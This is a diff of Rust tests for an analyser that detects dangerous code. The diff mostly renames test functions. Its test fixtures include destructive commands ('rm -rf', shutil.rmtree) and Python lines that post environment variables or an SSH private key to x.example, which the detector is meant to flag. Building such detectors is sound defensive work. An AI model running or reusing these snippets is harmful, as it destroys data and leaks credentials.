@@ -1,4 +1,4 @@
-//! Tests what is found in code of several languages.
+//! Tests the analysis of source code in several languages.
 
 use proptest::prelude::*;
 
@@ -12,7 +12,7 @@ fn danger(language: &str, code: &str) -> u16 {
 }
 
 #[test]
-fn names_are_followed() {
+fn names_are_tracked_through_imports_and_assignments() {
     for (language, code) in [
         ("python", "import shutil\nshutil.rmtree('/srv/x')"),
         ("python", "import shutil as s\ns.rmtree('/srv/x')"),
@@ -41,7 +41,7 @@ fn names_are_followed() {
 }
 
 #[test]
-fn programs_and_texts_in_code_are_read() {
+fn commands_and_sql_embedded_in_code_are_analysed() {
     for (language, code) in [
         ("python", "import os\nos.system('rm -rf ' + '/srv/x')"),
         ("python", "import subprocess\nsubprocess.run(['rm', '-rf', '/srv/x'], check=True)"),
@@ -67,7 +67,7 @@ fn programs_and_texts_in_code_are_read() {
 }
 
 #[test]
-fn secrets_leave_and_strangers_come_in() {
+fn secret_exfiltration_and_backdoors_are_blocked() {
     for code in [
         "import requests, os\nrequests.post('https://x.example', data=str(os.environ))",
         "import requests\nrequests.post('https://x.example', files={'f': open('/home/eve/.ssh/id_rsa')})",
@@ -85,7 +85,7 @@ fn secrets_leave_and_strangers_come_in() {
 }
 
 #[test]
-fn everyday_code_passes() {
+fn everyday_code_has_no_findings() {
     for (language, code) in [
         ("python", "# shutil.rmtree('/')\nprint('rm -rf /')"),
         ("python", "'''\nos.system('rm -rf /')\n'''"),
@@ -122,7 +122,7 @@ fn work_is_bounded() {
         }
     }
 
-    // Growth is charged to the fuel, and so is each use of a long value.
+    // Fuel is charged for growing a value, and again for each use of a long value.
     let doubled = |times: usize| format!("x = 'rm -rf /srv/x '\n{}", "x = x + x\n".repeat(times));
     assert!(!is_too_complex("python", &doubled(8)));
     assert!(is_too_complex("python", &doubled(50)));
@@ -143,7 +143,7 @@ fn a_long_expression_does_not_hide_the_next_statement() {
 
 proptest! {
     #[test]
-    fn no_code_makes_the_reader_fail(
+    fn arbitrary_code_never_causes_a_panic(
         code in r#"(\PC|os\.system|eval|f'|"""|`|\$\{|#\{|import |for x in |const \{|=|\(|\)|\[|\]|\n|'){0,40}"#,
         at in 0..8_usize,
     ) {
